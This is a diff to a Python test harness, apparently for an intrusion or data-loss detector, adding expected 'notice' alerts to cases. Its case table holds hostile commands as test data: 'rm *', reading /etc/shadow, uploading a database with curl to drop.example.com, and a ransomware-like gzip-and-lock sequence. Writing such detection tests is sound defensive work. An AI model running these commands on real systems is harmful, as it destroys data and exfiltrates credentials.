@@ -50,6 +50,7 @@ class Case:
     script: str
     runner: str = "login"
     prepare: str = ":"
+    notice: str | None = None
 
 
 CASES = {
@@ -88,8 +89,12 @@ CASES = {
     "rsync": Case(None, "rsync -a --delete ../mirror/ .", prepare=MIRROR),
     "rebuild": Case(None, "make -sj2 {1..120}.o CFLAGS=-MD", prepare=PROJECT),
     "own-files": Case(None, "cp -r . ../copy; cd ../copy; gzip *; python3 /root/lock.py"),
-    "cleanup": Case(None, "rm *"),
-    "upload-by-hand": Case(None, f"curl -sT {DATABASE} http://backup.example.com/"),
+    "cleanup": Case(None, "rm *", notice="Many files removed or rewritten"),
+    "upload-by-hand": Case(
+        None,
+        f"curl -sT {DATABASE} http://backup.example.com/",
+        notice="Data uploaded from a session",
+    ),
     "after-a-warning": Case(
         "Data uploaded after an alert",
         f"cat /etc/shadow >/dev/null; curl -sT {DATABASE} http://drop.example.com/",
@@ -139,6 +144,7 @@ def main():
 
             rules = {alert["rule"] for alert in alerts if notifies(alert)}
             passed = case.rule in rules if case.rule else not rules
+            passed &= case.notice in {None, *(alert["rule"] for alert in alerts)}
             failures += not passed
             print(
                 f"{name}: {'passed' if passed else 'FAILED'}", sorted({a["rule"] for a in alerts})
